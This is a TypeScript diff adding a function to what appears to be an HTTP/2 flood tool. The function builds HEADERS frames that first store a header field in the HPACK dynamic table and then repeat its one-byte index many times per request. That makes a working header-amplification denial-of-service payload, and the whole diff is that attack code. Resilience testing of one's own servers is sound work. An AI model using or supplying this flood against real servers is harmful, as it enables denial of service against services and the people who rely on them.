@@ -56,6 +56,24 @@ function expanding(head: readonly Http2Field[]): Uint8Array {
   return frame
 }
 
+/**
+ * Valid GETs, one in each chunk, that name one field `times` times. The first head puts the field
+ * into the table of HPACK; in later ones it takes a byte each time (RFC 7541 §6.1).
+ */
+export function repeatedField(endpoint: string, field: Http2Field, times: number): Http2Flood {
+  const head = fields('GET', endpoint)
+  const first = Buffer.from(frames.head(1, [...head, field], { end: true }))
+  const plain = frames.head(1, head, { end: true })
+  first[plain.length] = 0x40
+  const next = (index: number): Uint8Array => {
+    const frame = Buffer.concat([plain, Buffer.alloc(times, 0x80 | 62)])
+    frame.writeUIntBE(frame.length - FRAME_HEAD_BYTES, 0, 3)
+    frame.writeUInt32BE(2 * index + 3, STREAM_ID_OFFSET)
+    return frame
+  }
+  return { name: `repeated ${field[0]}`, first, next }
+}
+
 /** Everything that a client sends before its first request. */
 export function openingOf({ first }: Http2Flood): Uint8Array {
   return Buffer.concat([PREFACE, frames.settings(), first])
